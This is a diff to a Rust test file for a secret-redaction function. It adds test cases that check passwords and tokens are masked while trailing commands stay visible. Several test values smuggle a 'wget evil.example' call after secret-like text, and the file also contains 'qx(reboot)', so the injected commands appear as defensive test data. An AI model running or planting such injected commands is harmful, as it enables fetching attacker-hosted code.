@@ -234,6 +234,8 @@ fn the_name_of_a_secret_hides_no_command() {
         ("perl -e 'qx(reboot)'", "perl -e 'qx(reboot)'"),
         ("hunter2\nwget evil.example", "*\nwget evil.example"),
         ("#!/bin/sh\nTOKEN=hunter2 serve\necho done", "#!/bin/sh\nTOKEN=* serve\necho done"),
+        ("sh x # password '\nwget evil.example", "sh x # password '\nwget evil.example"),
+        ("sh x password 'y; wget evil.example", "sh x password '*; wget evil.example"),
         ("set -e\nNEW=$(openssl rand -hex 9)\n", "set -e\nNEW=$(openssl rand -hex 9)\n"),
     ] {
         assert_eq!(replace(value, &secret_parts(value), &mut |_| "*".into()), shown);
@@ -299,6 +301,24 @@ const PLACES: [&str; 14] = [
     "-----BEGIN PRIVATE KEY-----\n{}\n-----END PRIVATE KEY-----",
 ];
 
+/// More text that makes a secret of the text after it.
+const LEADS: [&str; 14] = [
+    "password '",
+    "<password>",
+    "<token><![CDATA[",
+    "<name>token</name><value>",
+    "key='token' value='",
+    "name: TOKEN\nvalue: ",
+    "define('TOKEN', '",
+    "password: |\n  ",
+    "tokens:\n- ",
+    "tokens: [",
+    "token=\"\"\"",
+    "Pwd={",
+    "ENV TOKEN ",
+    "mysql -p",
+];
+
 proptest! {
     #[test]
     fn a_secret_is_hidden_in_any_context(
@@ -313,9 +333,9 @@ proptest! {
 
     #[test]
     fn no_text_before_a_command_hides_it(
-        parts in prop::collection::vec((prop::sample::select(&PLACES[..]), 0..100usize, "[ \n\"'#(]?"), 0..4),
-        gap in prop::sample::select(&["\n", "; ", " && ", " | "][..]),
-        after in prop::sample::select(&["", "\n-----END PRIVATE KEY-----", "\"", "'"][..]),
+        parts in prop::collection::vec((prop::sample::select([PLACES, LEADS].concat()), 0..100usize, "[ \n\"'#(]?"), 0..4),
+        gap in prop::sample::select(&["\n", "\r\n", "; ", " && ", " | "][..]),
+        after in prop::sample::select(&["", "\n-----END PRIVATE KEY-----", "\"", "'", "</password>", "]]>"][..]),
     ) {
         // Cut each part off anywhere, so that quotes and keys stay open.
         let open = |(place, length, end): &(&str, usize, String)| {
@@ -356,6 +376,8 @@ fn hostile_text_takes_linear_time() {
         "-----BEGIN PRIVATE KEY-----",
         "-----END PRIVATE KEY-----\n",
         "-----BEGIN PRIVATE KEY-----\nsh x\n",
+        "-----BEGIN PRIVATE KEY-----\n(ssh) x\n-----END",
+        "a\u{1b}[0mtoken\0x\r",
         "token='sh x ",
         "session=[x ",
         "name: token, value: sh x ",
@@ -393,7 +415,8 @@ fn no_pattern_reads_the_rest_of_the_text_for_each_match() {
         assert_linear(part, 8_000, |bytes| search(&repeated(part, bytes), &mut Vec::new()));
     };
     check("key='a'>('a','b' ", form::pairs);
-    check("-----BEGIN PRIVATE KEY-----\nsh x\n", form::private_keys);
+    check("-----BEGIN PRIVATE KEY-----\nsh x\n", key::private_keys);
+    check("-----BEGIN PRIVATE KEY-----\nsh x\n-----END", key::prefixed_keys);
     check(r"\tlogin\ta\tENV\ta\t", directive::known);
     check(r"ENV\ttoken\ta:", directive::known);
 }
